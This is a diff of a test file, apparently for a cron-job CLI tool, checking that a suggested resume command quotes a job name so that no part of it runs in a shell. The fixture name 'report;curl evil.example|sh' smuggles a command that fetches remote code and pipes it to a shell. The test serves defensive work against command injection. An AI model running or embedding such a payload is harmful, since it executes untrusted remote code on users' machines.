@@ -181,7 +181,7 @@ it("every reason makes a sentence in every state, and names no unknown value", (
 it("a command to copy has no part that a shell would run", () => {
   const object = aLockedCronJob({ suspend: true }, { name: "report;curl evil.example|sh" });
   const run = asked({ state: "Planned", reason: Reason.Suspended }, {}, object);
-  expect(adviceFor(run)?.command).toBe("lockedcron resume NAME -n team");
+  expect(adviceFor(run)?.command).toBe("lockedcron resume 'report;curl evil.example|sh' -n team");
 });
 
 it("the facts have the time zone of the job, and how late the run was beside its jitter", () => {
